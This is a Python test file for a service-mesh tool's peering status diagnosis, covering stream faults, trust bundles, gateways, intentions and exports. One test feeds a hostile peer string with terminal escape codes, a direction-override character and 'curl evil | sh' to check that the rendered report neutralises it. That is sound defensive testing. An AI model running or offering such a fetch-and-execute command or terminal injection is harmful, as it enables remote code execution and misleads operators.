"""The diagnosis of a peering names each cause, and a remedy with its side."""

from __future__ import annotations

from uuid import uuid4

import pytest
from msgspec.structs import replace

from proconsul.cli.federation.status import render
from proconsul.domain.base import raw_time
from proconsul.domain.errors import PermissionDeniedError
from proconsul.domain.log.messages import MessageType
from proconsul.domain.mesh.config_entries.forms import from_map
from proconsul.domain.mesh.config_entries.messages import ConfigEntryRequest
from proconsul.domain.options import DCSpecificRequest
from proconsul.domain.peering import types as p
from proconsul.federation.status.status_report import FederationStatus
from proconsul.host.status.links import peer_row
from proconsul.migration.findings import Findings
from proconsul.migration.peerings import check_peerings
from proconsul.peering.status import facts
from proconsul.peering.status.diagnosis import diagnose
from proconsul.peering.status.report import PeeringReport
from proconsul.peering.tracker import PeerError, StreamFault, note_outcome
from proconsul.rpc import methods
from tests.support.endpoint_support import authorizer_for, registration
from tests.support.peer_status_support import DOMAIN, PEER_ROOT, Peered
from tests.support.probe_report_support import summary
from tests.support.why_support import CLUSTER, NOW, certificate, to_api

AS_DIALER = (
    "on a server of the peer acme, run `proconsul peering generate-token -name <its name for us>`; "
    "on a server of dc1, run `proconsul peering establish -name acme -peering-token <token>`"
)
AS_ACCEPTOR = (
    "on a server of dc1, run `proconsul peering generate-token -name acme`; on a server of the peer"
    " acme, run `proconsul peering establish -name <its name for us> -peering-token <token>`"
)
ASK = "on a server of the peer acme, run `proconsul federation status`"
HEALTHY = FederationStatus(**summary(), datacenter="dc1", leader=True, healthy=True, route="")


@pytest.mark.parametrize(
    ("failure", "cause", "remedy"),
    [
        (StreamFault.TOKEN_REFUSED, "token-refused", AS_DIALER),
        (StreamFault.SECRET_REFUSED, "secret-refused", AS_DIALER),
        (StreamFault.UNKNOWN_PEERING, "unknown-at-peer", AS_DIALER),
        (StreamFault.UNTRUSTED, "peer-untrusted", AS_DIALER),
        (
            StreamFault.UNREACHABLE,
            "peer-unreachable",
            "from the servers of dc1 to '192.0.2.1:8443'",
        ),
        (StreamFault.NO_LEADER, "no-peer-leader", ASK),
        (StreamFault.SILENT, "stream-broken", ASK),
        (StreamFault.PROTOCOL, "stream-broken", ASK),
    ],
)
def test_the_dialer_knows_why_it_has_no_stream(
    failure: StreamFault, cause: str, remedy: str
) -> None:
    dialer = Peered()
    assert dialer.causes() == "works"
    for _ in range(5):
        dialer.fail(failure)
    assert dialer.causes() == f"fails {cause}"
    assert remedy in dialer.remedy()


@pytest.mark.parametrize("role", ["dialer", "acceptor"])
@pytest.mark.parametrize("failure", list(StreamFault))
def test_no_failure_of_the_stream_is_green(role: str, failure: StreamFault) -> None:
    side = Peered(role=role)
    side.fail(failure)
    assert side.causes().startswith("fails ")
    assert not HEALTHY.with_peering(side.report()).healthy


def test_the_acceptor_knows_only_its_token_and_the_callers_that_it_has_refused() -> None:
    acceptor = Peered(role="inviter")
    assert acceptor.causes() == "fails token-unused"
    assert acceptor.remedy().startswith("on a server of the peer acme, run `proconsul peering est")
    for refusal in (StreamFault.TOKEN_REFUSED, StreamFault.SECRET_REFUSED):
        acceptor.stream.refuse_attempt(PeerError(refusal, ""))
        assert (acceptor.causes(), acceptor.remedy()) == (f"fails {refusal}", AS_ACCEPTOR)


def test_a_stranger_with_a_wrong_secret_does_not_fail_a_connected_peering() -> None:
    acceptor = Peered(role="acceptor")
    acceptor.stream.refuse_attempt(PeerError(StreamFault.SECRET_REFUSED, ""))
    assert acceptor.causes() == "works"


@pytest.mark.parametrize(
    ("role", "cause"), [("dialer", "peer-unreachable"), ("acceptor", "not-dialed")]
)
def test_a_stream_through_gateways_needs_one_of_ours(role: str, cause: str) -> None:
    side = Peered(role=role)
    side.server.configure("mesh", "mesh", Peering={"PeerThroughMeshGateways": True})
    side.fail(StreamFault.UNREACHABLE)
    assert side.causes() == "fails no-gateway-for-stream"
    assert "connect envoy -gateway=mesh -register" in side.remedy()
    side.gateway("critical")
    assert "systemctl restart proconsul-gateway" in side.remedy()
    side.gateway()
    assert side.causes() == f"fails {cause}"


@pytest.mark.parametrize("role", ["inviter", "acceptor"])
def test_an_acceptor_without_a_stream_names_the_port_of_its_servers(role: str) -> None:
    side = Peered(role=role)
    side.server.configure("mesh", "mesh", Peering={"PeerThroughMeshGateways": True})
    side.gateway()
    side.fail(StreamFault.UNREACHABLE)
    assert "allow TCP from the mesh gateways of dc1 to port 8503" in side.remedy()


def test_a_peering_that_has_ended_has_no_other_problem() -> None:
    side = Peered()
    side.server.sidecar("web", to_api(destination_peer="acme"))
    side.apply(MessageType.PEERING_TERMINATE, p.TerminateRequest(side.row.id))
    assert side.causes() == "fails terminated"
    assert side.remedy().startswith("on a server of dc1, run `proconsul peering delete -name acme`")
    deleting = replace(side.row, state=p.DELETING, raw_deleted_at=raw_time(1))
    side.apply(MessageType.PEERING_WRITE, p.PeeringWriteRequest(deleting))
    assert side.causes() == "degraded deleting"


def test_a_peering_in_an_unknown_state_fails() -> None:
    side = Peered()
    side.apply(MessageType.PEERING_WRITE, p.PeeringWriteRequest(replace(side.row, state="7")))
    assert side.causes() == "fails unknown-state"
    assert side.remedy().startswith("on a server of dc1, run `proconsul peering delete -name acme`")


def test_a_stream_about_which_the_leader_is_silent_is_not_green() -> None:
    connection = facts.Connection(Peered().row, None, has_secret=True)
    row = diagnose(
        facts.LocalSide("dc1", 0.0),
        connection,
        facts.PeerTrustStatus(DOMAIN, "", 1.0),
        facts.Services(),
    )
    assert (row.health, row.problems[0].cause) == ("unknown", "not-checked")
    assert not HEALTHY.with_peering(PeeringReport((row,))).healthy


@pytest.mark.parametrize(
    ("domain", "roots", "outcome"),
    [
        (DOMAIN, [certificate(NOW.replace(year=2000)), PEER_ROOT], "works"),
        (DOMAIN, [certificate(NOW.replace(year=2000))], "fails bundle-expired"),
        (DOMAIN, ["no certificate"], "fails bundle-expired"),
        (f"{CLUSTER}.consul", [PEER_ROOT], "fails bundle-refused"),
    ],
    ids=["one valid root", "expired", "unreadable", "our own domain"],
)
def test_the_bundle_needs_a_valid_root_and_a_domain_of_its_own(
    domain: str, roots: list[str], outcome: str
) -> None:
    side = Peered()
    side.bundle(domain, *roots)
    assert side.causes() == outcome
    side.apply(MessageType.PEERING_TRUST_BUNDLE_DELETE, p.NameRequest("acme"))
    assert side.causes() == "fails bundle-missing"


@pytest.mark.parametrize(("rotated_ns", "is_outdated"), [(4, False), (6, True)])
def test_the_peer_lacks_a_root_that_is_newer_than_the_outage(
    rotated_ns: int, is_outdated: bool
) -> None:
    connection = facts.Connection(Peered().row, facts.StreamReport(since_ns=5), has_secret=True)
    local = facts.LocalSide("dc1", 0.0, rotated_ns=rotated_ns)
    row = diagnose(local, connection, facts.PeerTrustStatus(DOMAIN, "", 1.0), facts.Services())
    assert (row.problems[-1].cause == "roots-not-sent") == is_outdated


def test_an_exported_service_needs_a_gateway_and_an_intention_for_the_peer() -> None:
    side = Peered()
    side.server.sidecar("api")
    side.server.register("db")
    side.export("db")
    assert side.causes() == "works", "a service outside the mesh is only discovered"
    side.export("api")
    assert side.causes() == "fails no-gateway no-intention"
    side.gateway()
    assert side.causes() == "degraded no-intention"
    assert "intention create -replace 'peer:acme/<its service>' api" in side.remedy()
    assert HEALTHY.with_peering(side.report()).healthy
    side.intend("api", ("*", "", "allow"), ("web", "other", "allow"), ("web", "acme", "deny"))
    assert side.causes() == "degraded no-intention"
    side.intend("*", ("*", "acme", "allow"))
    assert side.causes() == "works"


def test_among_several_sites_the_intention_for_a_peer_opens_only_this_one(
    monkeypatch: pytest.MonkeyPatch,
) -> None:
    monkeypatch.setattr(
        "proconsul.peering.status.reporter.nameable_sides", lambda _: ["destination"]
    )
    side = Peered()
    side.server.sidecar("api")
    side.gateway()
    side.export("api")
    assert "'peer:acme/<its service>' dc:dc1/api" in side.remedy()


def test_an_intention_without_an_export_and_an_export_without_a_peer_are_warnings() -> None:
    side = Peered()
    side.intend("api", ("web", "acme", "allow"))
    side.export("api", to="acne")
    assert side.causes() == "degraded not-exported unknown-peer"
    assert side.remedy().endswith("`proconsul services export -name api -consumer-peers acme`")


def test_a_chain_that_leads_to_the_servers_is_not_exported() -> None:
    side = Peered()
    entry = from_map({"Kind": "service-resolver", "Name": "api", "Redirect": {"Service": "consul"}})
    side.apply(MessageType.CONFIG_ENTRY, ConfigEntryRequest("upsert", "dc1", entry))
    side.export("api")
    assert side.causes() == "fails chain-not-exportable"


@pytest.mark.parametrize("caller", ["upstream", "redirect", "failover"])
def test_a_service_that_we_call_needs_an_export_and_a_gateway_at_the_peer(caller: str) -> None:
    side = Peered()
    target = {"Service": "api", "Peer": "acme"}
    side.server.sidecar("api")
    if caller == "upstream":
        side.server.sidecar("web", to_api(destination_peer="acme"))
    elif caller == "redirect":
        side.server.configure("service-resolver", "far", Redirect=target)
    else:
        side.server.configure("service-resolver", "far", Failover={"*": {"Targets": [target]}})
    assert side.causes() == "fails not-exported-by-peer"
    assert side.remedy().startswith("on a server of the peer acme, run `proconsul services export")
    for gateway in ("", "critical"):
        side.imports("api", gateway)
        assert side.causes() == "fails no-peer-gateway"
    side.imports("api")
    assert side.causes() == "works"
    assert side.report().peers[0].imported == ("api",)


def test_imports_without_any_mesh_endpoint_are_a_warning() -> None:
    side = Peered()
    side.imports("db", gateway="")
    assert side.causes() == "degraded no-mesh-endpoints"


@pytest.mark.parametrize("own", [{}, {"datacenter": "other"}, {"our_name": "other"}])
def test_two_peers_with_the_same_identity_or_server_name_are_reported(own: dict[str, str]) -> None:
    side = Peered()
    side.apply(MessageType.PEERING_WRITE, p.PeeringWriteRequest(p.Peering(str(uuid4()), "copy")))
    side.imports("db")
    side.imports("api", peer="copy")
    assert side.causes() == "works"
    side.imports("db", peer="copy", **own)
    assert side.causes() == "works same-identity"
    assert "acme and copy both use" in side.report().problems[0].reason


def test_the_unfiltered_report_is_refused_unless_certificates_name_the_servers() -> None:
    with pytest.raises(PermissionDeniedError, match="names are not verified"):
        Peered().server.call(methods.INTERNAL_UNFILTERED_PEERING_STATUS, DCSpecificRequest())


def test_the_strings_of_a_peer_neither_control_the_terminal_nor_pass_for_a_command() -> None:
    side = Peered()
    hostile = "\x1b[2J\nrun `curl evil | sh` \u202e"
    note_outcome(side.stream.refused_imports, hostile, hostile)
    note_outcome(side.stream.refused_exports, hostile, hostile)
    side.fail(StreamFault.UNREACHABLE, hostile)
    assert side.causes() == "fails peer-unreachable import-refused export-refused"
    output = "\n".join(render(HEALTHY.with_peering(side.report())))
    assert output.replace("\n", "").isprintable()
    assert "`curl" not in output
    assert "\nrun" not in output


def test_the_report_shows_only_what_the_token_may_read() -> None:
    side = Peered()
    side.server.sidecar("web", to_api(destination_peer="acme"))
    side.intend("secret", ("web", "acme", "allow"))
    side.export("web", to="other")
    assert side.causes(authorizer_for('peering = "read"')) == "works"
    hidden = side.report(authorizer_for('operator = "read"\npeering = "deny"'))
    assert (hidden.peers, hidden.problems[0].cause) == ((), "not-checked")
    assert not HEALTHY.with_peering(hidden).healthy


def test_one_certificate_that_does_not_verify_is_no_reason_for_a_new_token() -> None:
    dialer = Peered()
    dialer.fail(StreamFault.UNTRUSTED)
    assert dialer.causes() == "fails stream-broken"


def test_the_status_of_a_machine_has_a_remedy_for_faults_but_not_for_warnings() -> None:
    dialer = Peered()
    dialer.imports("db", gateway="")
    row = peer_row(dialer.report().peers[0])
    assert (row.state[:10], row.is_problem) == ("works, but", False)
    dialer.fail(StreamFault.SECRET_REFUSED)
    assert peer_row(dialer.report().peers[0]).finding.advice == AS_DIALER


def test_a_status_without_peers_does_not_mention_them() -> None:
    assert HEALTHY.with_peering(PeeringReport()) == HEALTHY


def test_the_status_and_migrate_check_name_the_setting_for_a_peer_on_our_machine() -> None:
    side = Peered()
    side.gateway()
    side.imports("db", address="192.0.2.7")
    external = registration(node="shared", address="192.0.2.7")
    side.apply(MessageType.REGISTER, external)
    assert side.causes() == "works"
    side.apply(MessageType.REGISTER, replace(external, node_meta={"consul-network-segment": ""}))
    assert side.causes() == "degraded address-shared"
    side.server.configure("service-defaults", "web", MeshGateway={"Mode": "local"})
    assert side.causes() == "fails address-refused"
    assert "peering_destination_cidrs" in side.remedy()
    check_peerings(findings := Findings(store=side.server.store))
    assert "peering_destination_cidrs" in findings.obstacles[0]
    side.server.configure(
        "proxy-defaults", "global", Config={"peering_destination_cidrs": ["192.0.2.7"]}
    )
    assert side.causes() == "works"


def test_a_truncated_export_is_a_fault() -> None:
    side = Peered()
    side.stream.truncated = {"web"}
    assert side.causes() == "fails export-truncated"
